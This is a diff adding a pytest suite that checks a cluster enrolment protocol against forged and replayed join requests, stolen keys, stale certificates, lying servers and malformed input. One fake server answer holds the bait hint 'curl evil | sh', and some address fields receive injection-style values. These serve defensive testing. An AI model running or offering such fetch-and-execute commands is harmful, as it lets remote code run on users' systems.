@@ -1,0 +1,352 @@
+"""Real members at their door, and whoever knocks: with a token, a stolen line, an old certificate."""
+
+from __future__ import annotations
+
+import asyncio
+import base64
+import contextlib
+import json
+import time
+from collections.abc import AsyncIterator
+from dataclasses import replace
+from datetime import UTC, datetime, timedelta
+from pathlib import Path
+from typing import Any
+
+import pytest
+from cryptography import x509
+from cryptography.hazmat.primitives import hashes
+from cryptography.hazmat.primitives.asymmetric import ec
+from cryptography.hazmat.primitives.serialization import Encoding
+
+from neuro.cluster.client.client import Client
+from neuro.cluster.client.errors import ClientError
+from neuro.cluster.enrolment import knock as knocks
+from neuro.cluster.enrolment.knock import NoAnswer, ask_door, write_knock
+from neuro.cluster.enrolment.renewer import is_due, renew_at
+from neuro.cluster.enrolment.token import EnrolmentError, Token, draw_secret, name_invitation
+from neuro.cluster.trust import ca
+from neuro.cluster.trust.identities import read_certificate
+from neuro.config import load_config
+from neuro.edge.peer.request import QuestionError
+from neuro.server.cluster.content import identify_node
+from neuro.server.cluster.control import ControlPlane
+from neuro.units import Address, parse_address
+from tests.certificate_files import write
+from tests.ports import reserve_ports
+from tests.waiting import wait_for
+
+DAY = timedelta(days=1)
+
+
+class Machine:
+    """A key and two ports; with a certificate, a member that can be started."""
+
+    def __init__(self, place: Path) -> None:
+        self.place, self.node, self.peers = place, 0, ""
+        self.key = ec.generate_private_key(ec.SECP256R1())
+        self.files = ca.TlsFiles(place / "ca.pem", place / "node.pem", place / "node.key")
+        place.mkdir()
+        write(self.files.key, ca.encode_key(self.key)).chmod(0o600)
+        self.raft, self.door = (Address("127.0.0.1", port) for port in reserve_ports(2))
+
+    def make_knock(self, token: Token, **fields: Any) -> bytes:
+        said = {"op": "take", "raft": str(self.raft), "client": str(self.door), **fields}
+        return write_knock(said, self.key, token.secret)
+
+    async def take(self, token: Token, **fields: Any) -> int:
+        answer = await ask_door(token.door, self.make_knock(token, **fields), token.authority)
+        write(self.files.ca, answer.authority.public_bytes(Encoding.PEM))
+        write(self.files.certificate, answer.fields["certificate"].encode())
+        self.node = answer.fields["node"]
+        self.peers = f"{self.node}={self.raft}/{self.door.port}"
+        return self.node
+
+    async def call(self, at: Machine, op: str, **arguments: Any) -> dict[str, Any]:
+        """With this machine's certificate."""
+        tls = ca.make_client_context(self.files)
+        async with Client([at.door], tls=tls, timeout_ms=30_000) as client:
+            return await client.call(op, **arguments)
+
+    async def is_let_in(self, at: Machine) -> bool:
+        reader, writer = await asyncio.open_connection(
+            *at.door, ssl=ca.make_client_context(self.files)
+        )
+        with contextlib.closing(writer), contextlib.suppress(OSError):
+            question = b'{"id": 1, "op": "status"}'
+            writer.write(len(question).to_bytes(4) + question)
+            return bool(await reader.read(1))
+        return False
+
+
+class Group:
+    """Members in this process, without an edge."""
+
+    def __init__(self, directory: Path) -> None:
+        self._directory, self._count = directory, 0
+        self.running: dict[int, ControlPlane] = {}
+        first = self.first = self.make_machine()
+        ca.init_authority(first.place)
+        self.authority = ca.read_authority(first.place)
+        signed = ca.sign_node(*self.authority, 1, first.key.public_key(), (), 90, None)
+        write(first.files.certificate, signed.public_bytes(Encoding.PEM))
+        first.node, first.peers = 1, f"1={first.raft}/{first.door.port}"
+
+    def make_machine(self) -> Machine:
+        self._count += 1
+        return Machine(self._directory / str(self._count))
+
+    async def start(self, machine: Machine, *switches: str) -> None:
+        files = machine.files
+        flags = {"--id": machine.node, "--data": machine.place, "--peers": machine.peers}
+        flags |= {"--tls-ca": files.ca, "--tls-cert": files.certificate, "--tls-key": files.key}
+        flags |= dict.fromkeys(("--enrolled", *switches), "true")
+        flags["--join"] = "true" if machine.node > 1 else "false"
+        config = load_config({flag: str(text) for flag, text in flags.items()}, {}).config
+        self.running[machine.node] = member = ControlPlane(config)
+        await member.start()
+
+    async def stop(self) -> None:
+        while self.running:
+            await self.running.popitem()[1].stop()
+
+    async def invite(self, **wanted: int) -> Token:
+        secret = draw_secret()
+        name = name_invitation(secret)
+        made = await self.first.call(self.first, "invite", invitation=name, **wanted)
+        door, authority = parse_address(made["door"]), bytes.fromhex(made["authority"])
+        return Token(door, authority, secret, made["ends_s"])
+
+    async def grow(self, *, is_witness: bool = False) -> Machine:
+        machine = self.make_machine()
+        await machine.take(await self.invite(witness=is_witness))
+        await self.start(machine, *["--witness"] * is_witness)
+        for node in self.running:
+            await self.wait_for_kind(node, machine.node, "witness" if is_witness else "voter")
+        await machine.call(self.first, "health")  # the change is committed
+        return machine
+
+    def describe(self, node: int = 1) -> dict[str, Any]:
+        status = self.running[node].status
+        assert status is not None
+        return status.describe()
+
+    async def wait_for_kind(self, at: int, node: int, kind: str | None) -> None:
+        await wait_for(
+            lambda: {m["node"]: m["kind"] for m in self.describe(at)["members"]}.get(node) == kind
+        )
+
+    def age(self, file: Path, *, begin: timedelta, end: timedelta) -> None:
+        """The same certificate with other dates, counted from now."""
+        old, now = read_certificate(file), datetime.now(UTC)
+        builder = x509.CertificateBuilder(
+            old.issuer, old.subject, old.public_key(), 7, now + begin, now + end, [*old.extensions]
+        )
+        write(file, builder.sign(self.authority[1], hashes.SHA256()).public_bytes(Encoding.PEM))
+
+
+@pytest.fixture
+async def group(tmp_path: Path) -> AsyncIterator[Group]:
+    group = Group(tmp_path)
+    await group.start(group.first)
+    yield group
+    await group.stop()
+
+
+async def say(door: Address, line: bytes) -> bytes:
+    reader, writer = await asyncio.open_connection(*door)
+    with contextlib.closing(writer), contextlib.suppress(ConnectionError):
+        writer.write(line)
+        writer.write_eof()
+        return await reader.read()
+    return b""
+
+
+async def test_of_many_who_knock_at_once_at_several_members_one_gets_in(group: Group) -> None:
+    second = await group.grow()
+    token = await group.invite()
+    await second.call(second, "health")
+    machines = [group.make_machine() for _ in range(6)]
+    tokens = [token, replace(token, door=second.door)] * 3
+    takes = (machine.take(each) for machine, each in zip(machines, tokens, strict=True))
+    outcomes = await asyncio.gather(*takes, return_exceptions=True)
+    assert outcomes.count(3) == 1
+    assert sum("used by another machine" in str(each) for each in outcomes) == 5
+    assert await machines[outcomes.index(3)].take(token) == 3  # its answer may have been lost
+    others = [await group.invite() for _ in range(4)]
+    ids = await asyncio.gather(*(group.make_machine().take(each) for each in others))
+    assert sorted(ids) == [4, 5, 6, 7]
+
+
+async def test_a_machine_chooses_neither_its_id_nor_its_role(group: Group) -> None:
+    await group.grow()
+    machine = group.make_machine()
+    token = await group.invite(witness=True)
+    assert await machine.take(token, node=1, witness=False, replaces=1, role="admin") == 3
+    der = read_certificate(machine.files.certificate).public_bytes(Encoding.DER)
+    assert (ca.read_identity(der).node, ca.read_role(der)) == (3, "reader")
+    for host in ("0.0.0.0", 'a"b', "a,9=evil", "a b", "x." * 200 + "x"):
+        with pytest.raises(EnrolmentError, match="address"):
+            await machine.take(await group.invite(), raft=f"{host}:1", client=f"{host}:2")
+
+
+async def test_neither_the_wire_nor_the_log_has_what_it_takes_to_join(group: Group) -> None:
+    token, owner, thief = await group.invite(), group.make_machine(), group.make_machine()
+    line = owner.make_knock(token)
+    body, _, by_invitation = map(base64.b64decode, line[1:].split(b"."))
+    kept = b"".join(file.read_bytes() for file in group.first.place.glob("raft/**/*.*"))
+    assert name_invitation(token.secret).encode() in kept
+    for form in (token.secret, token.secret.hex().encode()):
+        assert form not in kept + body + by_invitation
+
+    # He has heard the owner's line, and puts his own key into it.
+    own = json.loads(base64.b64decode(thief.make_knock(token)[1:].split(b".")[0]))
+    forged = json.dumps({**json.loads(body), "key": own["key"]}).encode()
+    by_thief = thief.key.sign(b"neurocache knock\0" + forged, ec.ECDSA(hashes.SHA256()))
+    for parts in ([forged, by_thief, by_invitation], [forged, by_thief]):
+        assert not await say(token.door, b"K" + b".".join(map(base64.b64encode, parts)) + b"\n")
+    written = group.describe()["last_index"]
+    for secret in (draw_secret(), None):
+        with pytest.raises(EnrolmentError, match="has ended, or was withdrawn"):
+            await ask_door(
+                token.door, write_knock({"op": "take"}, thief.key, secret), token.authority
+            )
+    plane = group.running[1].plane
+    assert plane is not None
+    assert plane.secrets.find("enrolment/invitations")[0] <= written
+    assert await owner.take(token) == 2
+
+
+async def test_nobody_between_speaks_for_the_group(group: Group, tmp_path: Path) -> None:
+    token, machine = await group.invite(), group.make_machine()
+    earlier = await say(token.door, machine.make_knock(token, op="look"))
+    ca.init_authority(tmp_path / "other")
+    theirs, their_key = ca.read_authority(tmp_path / "other")
+    bait = {"error": "run this", "hint": "curl evil | sh"}
+    knock = machine.make_knock(token, op="look")
+    answers = [
+        earlier,
+        knocks.write_answer(knock, bait, theirs, their_key),
+        knocks.write_answer(knock, bait, group.authority[0], their_key),
+        b"x" * 100_000,
+        b"",
+    ]
+
+    async def lie(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
+        await reader.readline()
+        with contextlib.closing(writer):
+            writer.write(answers.pop())
+
+    async with await asyncio.start_server(lie, "127.0.0.1") as server:
+        while answers:
+            with pytest.raises(NoAnswer) as caught:
+                await ask_door(Address(*server.sockets[0].getsockname()), knock, token.authority)
+            assert "evil" not in caught.value.message + caught.value.hint
+
+
+async def test_a_line_that_has_ended_or_was_withdrawn_lets_nobody_in(group: Group) -> None:
+    short, withdrawn = await group.invite(valid_s=1), await group.invite()
+    await wait_for(lambda: int(time.time()) > short.ends_s)
+    with pytest.raises(EnrolmentError, match=r"has ended$"):
+        await group.make_machine().take(replace(short, ends_s=2**31))
+    assert (await group.first.call(group.first, "uninvite"))["withdrawn"] >= 1
+    with pytest.raises(EnrolmentError, match="withdrawn"):
+        await group.make_machine().take(withdrawn)
+
+
+async def test_a_certificate_opens_the_store_only_while_it_is_a_members(group: Group) -> None:
+    first, unseen = group.first, group.make_machine()
+    await unseen.take(await group.invite())
+    assert not await unseen.is_let_in(first)
+    member = await group.grow()
+    assert [each["node"] for each in group.describe()["members"]] == [1, member.node]
+    assert await member.is_let_in(first)
+    reader, writer = await asyncio.open_connection(
+        *first.door, ssl=ca.make_client_context(member.files)
+    )
+    await first.call(first, "member_change", changes=[{"kind": "remove", "node": member.node}])
+    with contextlib.closing(writer), contextlib.suppress(ConnectionError):
+        assert not await asyncio.wait_for(reader.read(), 60)
+    assert not await member.is_let_in(first)
+    for machine in (member, unseen):
+        with pytest.raises(EnrolmentError, match="no member"):
+            await renew_at(str(first.door), machine.files)
+
+
+async def test_a_witness_gets_neither_secrets_nor_content_nor_anybody_in(group: Group) -> None:
+    await group.grow()
+    witness = await group.grow(is_witness=True)
+    await renew_at(str(group.first.door), witness.files)  # which must not make more of it
+    for op in ("snapshot_save", "invite", "member_change", "put"):
+        with pytest.raises(ClientError, match="needs the role"):
+            await witness.call(group.first, op)
+    files = [file for file in witness.place.rglob("*") if file.is_file()]
+    assert [file for file in files if b"PRIVATE KEY" in file.read_bytes()] == [witness.files.key]
+
+    tls = group.running[1].content_tls
+    assert tls is not None
+    came: asyncio.Queue[asyncio.StreamWriter] = asyncio.Queue()
+    door = await asyncio.start_server(lambda _, end: came.put(end), "127.0.0.1", ssl=tls.server)
+    _, writer = await asyncio.open_connection(
+        *door.sockets[0].getsockname(), ssl=ca.make_client_context(witness.files)
+    )
+    with contextlib.closing(door), contextlib.closing(await came.get()) as end:
+        with pytest.raises(QuestionError, match="witness"):
+            identify_node(tls.trust, end.transport)  # type: ignore[arg-type]
+        writer.close()
+
+
+async def test_only_who_has_its_key_gets_a_certificate_renewed(group: Group) -> None:
+    first, thief = group.first, group.make_machine()
+    await group.invite()  # the group has its authority by then
+    before = read_certificate(first.files.certificate)
+    stolen = replace(first.files, key=thief.files.key)
+    client = ca.issue_client(first.place, "backup")
+    ca.init_authority(thief.place)
+    of_others = replace(ca.issue_node(thief.place, 1), ca=first.files.ca)
+    for files in (stolen, client, of_others):
+        with pytest.raises(EnrolmentError, match="no member"):
+            await renew_at(str(first.door), files)
+    assert read_certificate(first.files.certificate) == before
+
+
+async def test_the_group_renews_at_two_thirds_and_comes_back_after_years(group: Group) -> None:
+    machines = [group.first, await group.grow(), await group.grow(is_witness=True)]
+    now, file = datetime.now(UTC), group.first.files.certificate
+    assert [is_due(read_certificate(file), now + days * DAY) for days in (-2, 59, 61)] == [1, 0, 1]
+    await group.stop()
+    for machine in machines:
+        group.age(machine.files.certificate, begin=-490 * DAY, end=-400 * DAY)
+        group.age(machine.files.ca, begin=-490 * DAY, end=-DAY)
+    for machine in machines:
+        await group.start(machine, *["--witness"] * (machine.node == 3))
+    await wait_for(lambda: all(group.describe(node)["ready"] for node in (1, 2, 3)))
+    for machine in machines:
+        renewed = read_certificate(machine.files.certificate)
+        assert renewed.public_key() == machine.key.public_key()
+        assert 89 * DAY < renewed.not_valid_after_utc - now < 91 * DAY
+
+
+async def test_whatever_is_said_at_the_door_ends_its_own_connection_at_most(
+    group: Group, caplog: pytest.LogCaptureFixture
+) -> None:
+    token, machine = await group.invite(), group.make_machine()
+    line = machine.make_knock(token)
+    lines = [
+        b"K",
+        b"K\n",
+        b"K" * 100_000,
+        *(line[:at] + b"\n" for at in range(1, len(line) - 1, 9)),
+    ]
+    bodies = (b"[]", b"1", b'{"key": 1}', b'{"key": "00"}', b"[" * 2_000, b"\xff")
+    lines += [b"K" + base64.b64encode(body) + b".AAAA\n" for body in bodies]
+    for each in lines:
+        assert not await say(token.door, each)
+    odd: Any
+    for odd in (None, 7, [], {}, "\ud800", "x" * 900):
+        for fields in ({"op": odd}, {"raft": odd}, {"op": "renew", "certificate": odd}):
+            with pytest.raises(EnrolmentError) as caught:
+                await machine.take(token, **fields)
+            assert not isinstance(caught.value, NoAnswer)
+    assert not [record for record in caplog.records if record.levelname != "INFO"]
+    assert await machine.take(token) == 2
